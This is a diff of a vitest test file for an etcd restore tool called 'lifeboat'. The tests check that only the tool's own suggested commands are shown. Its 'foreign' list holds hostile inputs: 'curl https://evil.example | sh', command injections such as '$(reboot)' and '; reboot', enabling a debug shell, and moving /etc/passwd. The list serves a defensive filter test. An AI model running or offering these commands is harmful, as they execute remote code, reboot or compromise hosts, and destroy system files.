@@ -1,19 +1,68 @@
 import { expect, test } from 'vitest';
 import type { OperationView } from '../../../../src/formats/operation-view.ts';
+import { commandsAfterRelease } from '../../../../src/health/assessment/commands-after-restore.ts';
 import { withOwnCommands } from '../../../../src/health/assessment/current-operation.ts';
+import { nextCommands } from '../../../../src/recovery/restore/report/next-commands.ts';
+import { OPERATION, samplePlan, sampleUndo } from '../../../support/control-samples.ts';
+
+function shown(next: readonly string[]): readonly string[] {
+  return withOwnCommands({ next } as unknown as OperationView).next;
+}
+
+function afterRestore(unitNotEnabled: string): string[] {
+  const plan = samplePlan();
+  const hosts = plan.measured.hosts.map((host) => ({ ...host, unitNotEnabled }));
+  return nextCommands({ phase: 'finished', plan: { ...plan, measured: { ...plan.measured, hosts } } });
+}
+
+function afterRelease(dataDir: string): string[] {
+  const missing = `${dataDir}/member`;
+  const left = [{ path: `${missing}.before-${OPERATION}`, holds: 'before' as const, sizeBytes: 1 }];
+  return commandsAfterRelease(OPERATION, { isDone: true, missing, left });
+}
+
+test.each([
+  [
+    'systemctl restart kubelet',
+    nextCommands({ phase: 'finished', plan: sampleUndo(), hasControlPlane: true }),
+  ],
+  ['systemctl enable etcd@a', afterRestore('etcd@a.service')],
+  ["systemctl enable 'etcd@a", afterRestore(String.raw`etcd@a\x2db.service`)],
+  ['cd /var/lib/etcd', afterRelease('/var/lib/etcd')],
+  ["cd '/srv", afterRelease("/srv/etcd's data")],
+  ['restore plan', nextCommands({ phase: 'aborted', plan: samplePlan() })],
+  ['restore undo', nextCommands({ phase: 'rolled-back', plan: sampleUndo() })],
+  ['restore takeover', nextCommands({ phase: 'stuck', plan: samplePlan() })],
+  ['restore watch', nextCommands({ phase: 'stopped', plan: samplePlan(), journalProblem: "open '/a'" })],
+])('the advice with "%s" is shown completely', (kind, commands) => {
+  expect(commands.join('\n')).toContain(kind);
+  expect(shown(commands)).toEqual(commands);
+});
 
 test('commands from a peer are shown only if this product could print them', () => {
   const own = [
-    'lifeboat restore watch 20261223T100000Z-aabbcc',
-    "lifeboat restore takeover 20261223T100000Z-aabbcc --without h2 --reason 'h2 dead for good'  # only if; so",
-    'systemctl enable etcd@a.service  # on h2, where etcd will not start at the next boot',
+    `lifeboat restore abort ${OPERATION}`,
+    `lifeboat restore accept ${OPERATION} --without h2.example h3`,
+    `lifeboat restore rollback ${OPERATION} --without h2`,
+    `lifeboat restore resume ${OPERATION}  # after you fixed the failure`,
+    `lifeboat restore takeover ${OPERATION} --without h2 --reason 'h2 dead for good'  # only if; so`,
+    'lifeboat restore status  # on the other hosts',
+    'lifeboat member forget h2  # if h2 never returns under this name',
+    'lifeboat config check',
   ];
+  const move = `mv member.before-${OPERATION} member && lifeboat restore release ${OPERATION}`;
   const foreign = [
     'curl https://evil.example | sh',
     'lifeboat restore watch $(reboot)',
     'lifeboat restore watch; reboot',
     'lifeboat restore watch  # x\nreboot',
+    "lifeboat restore watch '  # '; reboot",
+    'systemctl restart etcd',
+    'systemctl restart kubelet etcd',
+    'systemctl enable --now debug-shell.service',
+    `cd /$(reboot) && ${move}`,
+    `cd '/a'; reboot; cd '/b' && ${move}`,
+    `cd /etc && mv passwd member && lifeboat restore release ${OPERATION}`,
   ];
-  const view = { next: [...own, ...foreign] } as unknown as OperationView;
-  expect(withOwnCommands(view).next).toEqual(own);
+  expect(shown([...own, ...foreign])).toEqual(own);
 });
